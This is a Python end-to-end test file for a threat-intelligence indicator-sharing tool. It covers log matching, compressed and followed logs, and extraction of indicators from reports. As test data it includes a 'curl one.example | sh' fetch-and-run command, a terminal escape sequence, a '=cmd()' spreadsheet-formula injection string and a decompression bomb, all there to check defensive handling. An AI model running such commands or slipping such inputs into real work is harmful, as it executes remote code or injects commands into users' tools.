#!/usr/bin/python3
"""Logs in which held indicators are looked for: whole files, packed ones, pipes, and a file that goes on. Reports from which they
are taken."""
import bz2
import csv
import gzip
import io
import json
import lzma
import os
import subprocess
import sys
import zipfile

import zstandard

sys.path.insert(0, os.path.join(os.path.dirname(os.path.abspath(__file__)), "../../../e2e"))
from lib import COMITY, NOT_FOUND, OK, check, check_equal, indicator, main, must, story


def observed(place, b, joined):
    """Observed data is matched with whole patterns: both parts, in their order."""
    def observation(number, second, scos):
        return {"type": "observed-data", "id": "observed-data--%d" % number, "number_observed": 1,
                "object_refs": [sco["id"] for sco in scos],
                "first_observed": "2026-03-01T10:00:%02dZ" % second, "last_observed": "2026-03-01T10:00:%02dZ" % second}
    name = {"type": "domain-name", "id": "domain-name--1", "value": "joined.example"}
    process = {"type": "process", "id": "process--1", "command_line": "run -xx now"}
    bundle = {"type": "bundle", "id": "bundle--1",
              "objects": [observation(1, 5, [name]), observation(2, 9, [process]), name, process]}
    path = place.path("observed.json", json.dumps(bundle))
    found = [json.loads(line) for line in b("match", path, "--json").text.splitlines()]
    check_equal([(each["id"], each["observed"]) for each in found], [(joined["id"], ["observed-data--1", "observed-data--2"])],
                "a pattern matches as a whole")
    check("FOLLOWEDBY" in b("match", path).text, "and is printed")
    bundle["objects"][:2] = [observation(1, 9, [name]), observation(2, 5, [process])]
    check_equal(b("match", place.path("turned.json", json.dumps(bundle))).code, NOT_FOUND, "in the other order it does not")


@story
def logs(place):
    """A log of a partner's values: whose they are, under which label, where. What was recalled is found no more; a file that is
    followed may be replaced."""
    a, b = place.mesh("agency.a", "agency.b")
    listed = indicator("listed.example")
    a.publish_good([listed], "TLP:AMBER", [b])
    joined = indicator("joined.example")
    joined["pattern"] = "[domain-name:value = 'joined.example'] FOLLOWEDBY [process:command_line MATCHES ' -x+ ']"
    a.publish_good([indicator("public.example"), joined], "TLP:GREEN", [b])
    must(lambda: b.finds("listed.example") and b.finds("public.example"), 20, "B holds both", b.log_tail)
    said = b("search", "listed.example", "--explain")
    check(said.text.startswith("reported by  agency.a\n") and "of 60 days)" in said.text,
          "a search begins with what its objects say together", said)
    check_equal(len(b("search", "listed.example", "--json").value["object"]["id"]), len(listed["id"]),
                "as JSON it gives the objects, as ever")
    below = b("search", "www.listed.example")
    check(below.code == OK and "[as part of listed.example]" in below.text, "a name below it has its verdict", below)
    text = "10.0.0.1 GET other.example\n10.0.0.2 GET www.listed.example twice listed.example\n\x1b[2J public.example"
    path = place.path("proxy.log", text)
    result = b("match", path)
    check_equal(result.code, OK, "something is found")
    rows = [line.split("\t") for line in result.text.splitlines()]
    check_equal([(row[0], row[1], row[2], row[4]) for row in rows],
                [("listed.example", "agency.a", "TLP:AMBER", path + ":2"),
                 ("public.example", "agency.a", "TLP:GREEN", path + ":3")],
                "each value once a line, with author, label and place")
    check("\x1b" not in result.text, "nothing in a log reaches the terminal as a command", result.text)
    with gzip.open(path + ".1.gz", "wb") as file:
        file.write(text.encode())
    found = [json.loads(line) for line in b("match", path + ".1.gz", "--json").text.splitlines()]
    check_equal([(each["line"], each["objects"][0]["id"]) for each in found][:1], [(2, listed["id"])], "a packed log, as JSON")
    check_equal(b("match", input=b"nothing of interest\n").code, NOT_FOUND, "standard input without a value: exit 1")
    missing = b("match", place.path("missing.log"))
    check(missing.code not in (OK, NOT_FOUND) and "missing.log" in str(missing), "a file that is not there is named", missing)
    damaged = place.path("cut.gz", open(path + ".1.gz", "rb").read()[:-12])
    check("ends early" in str(b("match", damaged)), "a packed log that ends early is told from one without matches",
          b("match", damaged))
    observed(place, b, joined)
    rows = b("ledger", "show", "--json").text
    check('"match"' in rows, "the ledger tells of it", rows[-2000:])

    output = place.path("followed")
    with open(output, "wb") as out, subprocess.Popen([COMITY, "match", "--follow", path, "--dir", b.dir], stdout=out) as process:
        try:
            lines = lambda: open(output, encoding="utf-8").read().count("\n")
            must(lambda: lines() == 1, 20, "whole lines that stood there")
            with open(path, "a", encoding="utf-8") as file:
                file.write("\nlisted.exa")
                file.flush()
                file.write("mple again\n")
            must(lambda: lines() == 3, 20, "what is added, also when a line comes in parts")
            os.rename(path, path + ".2")
            place.path("proxy.log", "public.example in the new file\n")
            must(lambda: lines() == 4, 20, "the file that takes its place")
            a.publish_good([indicator("late.example")], "TLP:GREEN", [b])
            must(lambda: b.finds("late.example"), 20, "an indicator comes meanwhile", b.log_tail)

            def late():
                with open(path, "a", encoding="utf-8") as file:
                    file.write("late.example\n")
                return lines() > 4
            must(late, 20, "and is found from then on")
        finally:
            process.terminate()
    check_equal(a("recall", listed["id"], "--reason", "wrong").code, OK, "it is recalled")
    must(lambda: "listed.example" not in b("match", path + ".2").text.split("\t")[0], 20, "and found no more", b.log_tail)


def zipped(files):
    out = io.BytesIO()
    with zipfile.ZipFile(out, "w", zipfile.ZIP_DEFLATED) as archive:
        for name, data in files.items():
            archive.writestr(name, data)
    return out.getvalue()


def workbook(*sheets):
    """The least that a reader of .xlsx takes; each sheet is a list of rows."""
    space = 'xmlns="http://schemas.openxmlformats.org/spreadsheetml/2006/main"'
    relations = "http://schemas.openxmlformats.org/officeDocument/2006/relationships"
    kind = "application/vnd.openxmlformats-officedocument.spreadsheetml."
    numbers = range(1, len(sheets) + 1)
    files = {"[Content_Types].xml": '<Types xmlns="http://schemas.openxmlformats.org/package/2006/content-types">'
             f'<Override PartName="/xl/workbook.xml" ContentType="{kind}sheet.main+xml"/>'
             + "".join(f'<Override PartName="/xl/worksheets/sheet{n}.xml" ContentType="{kind}worksheet+xml"/>' for n in numbers)
             + "</Types>",
             "xl/workbook.xml": f'<workbook {space} xmlns:r="{relations}"><fileVersion appName="xl"/><workbookPr/><sheets>'
             + "".join(f'<sheet name="S{n}" sheetId="{n}" r:id="rId{n}"/>' for n in numbers) + "</sheets></workbook>",
             "xl/_rels/workbook.xml.rels": '<Relationships xmlns="http://schemas.openxmlformats.org/package/2006/relationships">'
             + "".join(f'<Relationship Id="rId{n}" Type="{relations}/worksheet" Target="worksheets/sheet{n}.xml"/>'
                       for n in numbers) + "</Relationships>"}
    for number, rows in enumerate(sheets, 1):
        cells = "".join(f'<row r="{at}">' + "".join(f'<c r="{"AB"[i]}{at}" t="inlineStr"><is><t>{cell}</t></is></c>' for i,
                                                    cell in enumerate(row))
                        + "</row>" for at, row in enumerate(rows, 1))
        files[f"xl/worksheets/sheet{number}.xml"] = f"<worksheet {space}><sheetData>{cells}</sheetData></worksheet>"
    return zipped(files)


@story
def containers(place):
    """Each reader finds the same values in each packing and encoding. What cannot be read is an error, and never a clean log."""
    a, _ = place.mesh("agency.a", "agency.b")
    values = ["first.example", "45.77.1.9"]
    packings = {"plain": bytes, "gz": gzip.compress, "xz": lzma.compress, "bz2": bz2.compress, "zst": zstandard.compress,
                "zip": lambda data: zipped({"in/": "", "in/a.txt": data}),
                "parts": lambda data: lzma.compress(data[:20]) + lzma.compress(data[20:])}
    encodings = [("utf-8", "\n"), ("utf-8-sig", "\r\n"), ("utf-16", "\r\n"), ("utf-16-be", "\r")]
    files = {f"{encoding}.{name}": pack((end.join(values) + end).encode(encoding)) for name, pack in packings.items() for encoding,
             end in encodings}
    files["book.xlsx"] = workbook([[value] for value in values], [])
    check_equal(a("publish", place.path("book.xlsx", files["book.xlsx"]), "--tlp", "green", "--to-all").code, OK,
                "a workbook is published")
    for name, data in files.items():
        path = place.path(name, data)
        check_equal([(hit["line"], hit["value"]) for hit in a("match", path, "--json").values], list(enumerate(values, 1)),
                    "match reads " + name)
        named = ["--encoding", "utf-16be"] if "-be" in name else []  # it has no byte order mark, which only a log can do without
        check_equal([row["value"] for row in a("extract", path, "--json", *named).values], values, "extract reads " + name)
        check_equal(a("lint", path, "--json", *named).value["objects_read"], 2, "lint reads " + name)
    check_equal(len(a("match", "--json", input=files["utf-16.zip"]).values), 2, "an archive in a pipe")
    unreadable = {name: files["utf-8." + name][:-5] for name in ("gz", "xz", "bz2", "zst", "zip")}
    unreadable |= {"two.zip": zipped({"a": "x", "b": "y"}), "twice.gz": gzip.compress(files["utf-8.xz"]),
                   "noise": bytes(range(256)) * 9,
                   "events.evtx": b"ElfFile\0" + bytes(99), "bomb.zst": zstandard.compress(b"\n" * (1 << 20)) * 400}
    for name, data in unreadable.items():
        path = place.path(name, data)
        for words in (("match", path), ("extract", path),
                      ("publish", path, "--tlp", "green", "--to-all"))[2 * (name == "bomb.zst"):]:
            result = a(*words)
            check(result.code > NOT_FOUND and name in str(result), "%s names %s as unreadable" % (words[0], name), result)
    both = a("match", place.path("noise"), place.path("utf-8.gz"), "--json")
    check(both.code > NOT_FOUND and len(both.values) == 2, "the other logs are still checked", both)
    sheets = place.path("sheets.xlsx", workbook([[values[0]]], [[values[1]]]))
    check_equal(a("publish", sheets, "--tlp", "green", "--to-all", "--json").value["known"], 2, "each sheet is a table")
    check_equal(len(a("extract", sheets, "--json").values), 2, "and extract reads both")
    word = zipped(
        {"word/document.xml": "<w:document><w:body><w:p><w:r><w:t>It calls first[.]example "
         "daily.</w:t></w:r></w:p></w:body></w:document>",
                   "word/_rels/document.xml.rels": "<Relationships/>"})
    check_equal([row["value"] for row in a("extract", place.path("report.docx", word), "--json").values], values[:1],
                "a Word document")
    long = place.path("long.log", "x " * 3000000 + "first.example\n45.77.1.9\n")
    check_equal([hit["line"] for hit in a("match", long, "--json").values], [1, 2], "a very long line has one number")


@story
def lookups(place):
    """`search --stdin` counts what is inside a network, and each value of a line that has several."""
    a, b = place.mesh("agency.a", "agency.b")
    command = "curl one.example | sh; ping 203.0.113.9"
    result = a.publish(b"one.example\n203.0.113.9\n203.0.113.64/26\n203.0.0.0/16\n2001:db8::7\n", "TLP:GREEN", [b])
    check_equal(result.code, OK, "a list is published", result)
    a.publish_good([indicator("command", pattern="[process:command_line = '%s']" % command)], "TLP:GREEN", [b])
    empty = ["198.%d.%d.0/24" % (51 + number // 200, number % 200) for number in range(400)]  # more than one scan takes
    wanted = [("203.0.113.0/24", 3), ("203.0.113.64/26", 2), ("two.example", 0), ("one.example", 1), ("C2: one[.]example", 1),
              (command, 1), *((each, 0) for each in empty), ("2001:db8::/32", 1), ("203.0.113.8-9", 2), ("a mutex", 0),
              ("https://map.example/route/two.example,one.example", 0), ("http://a.example/1", 0), ("http://b.example/2", 0)]
    lines = [value for value, _ in wanted[:2]] + ["two.example, one.example"] + [value for value, _ in wanted[4:-2]]
    lines.append("http://a.example/1,http://b.example/2")
    for form, data in (("UTF-8", "\n".join(lines).encode()), ("packed UTF-16", gzip.compress("\r\n".join(lines).encode("utf-16")))):
        rows = a("search", "--stdin", "--json", input=data).values
        check_equal([(row["value"], row["count"]) for row in rows], wanted, "counts in the order of the lines, from " + form)


@story
def following(place):
    """No line is lost when a log is renamed while its writer goes on, is emptied and grows again, or is rotated while the node is
    down."""
    a, b = place.mesh("agency.a", "agency.b")
    a.publish_good([indicator("listed.example")], "TLP:GREEN", [b])
    path, output, errors = place.path("dns.log", ""), place.path("followed"), place.path("errors")

    def await_hits(*wanted):
        def hits():
            with open(output, encoding="utf-8") as file:
                return sorted(json.loads(line)["text"].split()[0] for line in file if line.endswith("\n"))
        seen.extend(wanted)
        must(lambda: hits() == sorted(seen), 20, "each once: %s" % seen, hits)

    def append(to, word):
        with open(to, "a", encoding="utf-8") as file:
            file.write(word + " listed.example\n")

    seen = []
    with open(output, "wb") as out, open(errors, "wb") as err, \
            subprocess.Popen([COMITY, "match", "--follow", "--json", path, "--dir", a.dir], stdout=out, stderr=err) as process:
        try:
            append(path, "first")
            await_hits("first")
            os.rename(path, path + ".1")
            append(path, "new")
            await_hits("new")
            append(path + ".1", "late")
            await_hits("late")
            place.path("dns.log", "longer-than-before listed.example\n")
            await_hits("longer-than-before")
            a.stop()
            append(path, "down")
            must(lambda: os.path.getsize(errors) > 0, 20, "it says that the node is gone")
            os.rename(path, path + ".2")
            append(path, "rotated")
            a.start()
            await_hits("down", "rotated")
        finally:
            process.terminate()


@story
def questions(place):
    """A network finds what is inside and around it, a domain what is below it, and pasted values are looked up one by one."""
    a, _ = place.mesh("agency.a", "agency.b")
    held = ["45.77.1.9", "45.77.1.64/26", "45.77.0.0/16", "45.78.1.9", "2a01:4f8::7", "top.example", "www.top.example",
            "http://a.top.example/x",
            "stop.example", "http://other.example/top.example", "http://45.80.0.5/x"]
    check_equal(a("publish", place.path("list", "\n".join(held)), "--tlp", "green", "--to-all").code, OK, "they are published")

    def found(*words):
        return sorted(row["object"]["pattern"].split("'")[1] for row in a("search", *words, "--json").values)
    check_equal(found("45.77.1.0/24"), sorted(held[:3]), "a network")
    check_equal(found("45.77.1.64/26"), sorted(held[1:3]), "one that is stored, once")
    check_equal(found("2a01:4f8::/32"), held[4:5], "of IPv6")
    check_equal(a("search", "45.79.0.0/16").code, NOT_FOUND, "an empty one")
    check_equal(found("top.example"), held[5:6], "a domain alone")
    check_equal(found("top.example", "--below"), sorted(held[5:8]), "and with what is below it")
    check_equal([found("*.top.example"), found("*.top.example", "--below")], [sorted(held[5:8])] * 2, "also with a star")
    counted = a("search", "--stdin", input=b"*.top.example\n45.77.1.0/24\n*.a.top.example\n*.op.example\n").text.split()[1::2]
    check_equal(counted, ["3", "3", "2", "0"], "and line by line")
    check_equal(found("45.77.1.0/255.255.255.0"), sorted(held[:3]), "a network with a mask")
    check_equal([found("45.80.0.0/24"), found("45.80.0.0/24", "--texts")], [[], held[10:]], "a URL at an address in a network")
    check_equal(found("stop[.]example, 45.78.1.9\nabsent.example"), ["45.78.1.9", "stop.example"], "pasted values")
    check_equal([a("search", text).code for text in ("stop.example absent.example", "none.example absent.example")],
                [OK, NOT_FOUND], "one is enough")


@story
def spellings(place):
    """What its author wrote in another way than logs and people do is found by search, match and the ledger."""
    a, b = place.mesh("agency.a", "agency.b")
    written = {"Invoice.Box@mail.example": "invoice.box@mail.example",
               "http://user:pw@panel.example:8080/L\u00f6g?a=1#top": "http://panel.example:8080/L%C3%B6g?a=1"}
    check_equal(a("publish", place.path("list.txt", "\n".join(written) + "\n"), "--tlp", "green", "--to", "agency.b").code, OK,
                "both are published")
    log = place.path("log", "".join("x %s y\n" % value for value in written.values()))
    for value, wanted in written.items():
        must(lambda: b.finds(value), 20, "B finds it as it was written", b.log_tail)  # pylint: disable=cell-var-from-loop
        found = [json.loads(line) for line in b("search", wanted, "--json").text.splitlines()]
        check_equal([each["author"] for each in found], ["agency.a"], "%s: once, as logs have it" % wanted)
        shown = [line for line in b("search", wanted).text.splitlines() if line.startswith(("url ", "email "))]
        check_equal(len(shown), 1, "its value is shown once", shown)
    check("agency.a" in b("ledger", "subject", "invoice.box@mail.example").text, "the ledger says that the address is held")
    rows = [line.split("\t") for line in b("match", log).text.splitlines()]
    check_equal([row[0] for row in rows], list(written.values()), "a log of both")


REPORT = """A report

We saw hxxps://drop[.]listed[.]example/a?b=1 and 203.0.113[.]9:8443 on 3 December. See www.vendor.example for more.
=cmd() it also uses bad[.]com
"""


def pdf(lines):
    """The smallest file that a reader of PDF takes."""
    text = b"BT /F1 12 Tf 14 TL 50 750 Td " + b" ".join(b"(" + line.encode() + b") Tj T*" for line in lines) + b" ET"
    objects = [b"<</Type/Catalog/Pages 2 0 R>>", b"<</Type/Pages/Kids[3 0 R]/Count 1>>",
               b"<</Type/Page/Parent 2 0 R/MediaBox[0 0 600 800]/Contents 4 0 R/Resources<</Font<</F1 5 0 R>>>>>>",
               b"<</Length %d>>stream\n" % len(text) + text + b"\nendstream", b"<</Type/Font/Subtype/Type1/BaseFont/Helvetica>>"]
    out, places = b"%PDF-1.4\n", []
    for number, each in enumerate(objects, 1):
        places.append(len(out))
        out += b"%d 0 obj" % number + each + b"endobj\n"
    table = b"".join(b"%010d 00000 n \n" % place for place in places)
    return out + b"xref\n0 6\n0000000000 65535 f \n" + table + b"trailer<</Size 6/Root 1 0 R>>\nstartxref\n%d\n%%%%EOF\n" % len(out)


@story
def reports(place):
    """Text, HTML, UTF-16 and PDF give the same values, as a table that publishes as it is."""
    page = "<html><head><title>bad[.]org</title></head><body><p>" + REPORT.replace("&", "&amp;").replace("\n",
            "<br>") + "<script>x[.]org</script>"
    wanted = {"https://drop.listed.example/a?b=1", "203.0.113.9", "bad.com"}
    for name, data in (("text", REPORT), ("html", page), ("utf16", REPORT.encode("utf-16")), ("pdf", pdf(REPORT.splitlines()))):
        result = subprocess.run([COMITY, "extract", place.path(name, data), "--dir", place.path("none")], stdout=subprocess.PIPE,
                                check=False, timeout=60)
        rows = list(csv.reader(io.StringIO(result.stdout.decode())))
        check_equal({row[0] for row in rows[1:]}, wanted, "the values of a report as %s" % name)
        check(not any(row[1].startswith("=") for row in rows), "no sentence is a spreadsheet's formula", rows)
    table = place.path("findings.csv", result.stdout)
    lint = subprocess.run([COMITY, "lint", table], stdout=subprocess.PIPE, check=False, timeout=60).stdout.decode()
    check("3 objects, 0 refused" in lint, "the table could be published", lint)
    prose = subprocess.run([COMITY, "lint", place.path("text")], stdout=subprocess.PIPE, check=False, timeout=60).stdout.decode()
    check("comity extract" in prose, "who publishes the report itself learns what to do", prose)
    for name, data, told in (("event", '{"Event": {"info": "bad.com"}}', True), ("rows", "type,value\nlink,bad.com\n", True),
                             ("text", REPORT, False)):
        said = subprocess.run([COMITY, "extract", place.path(name, data)], capture_output=True, check=False, timeout=60).stderr
        check_equal(b"`comity publish`" in said, told, "structured input is sent to publish: " + name)
    damaged = subprocess.run([COMITY, "extract", place.path("bad.pdf", b"%PDF-1.4 nothing")], stderr=subprocess.PIPE, check=False,
                             timeout=60)
    check(damaged.returncode > 1 and b"cannot read" in damaged.stderr, "a damaged PDF is no report without values", damaged)


main()
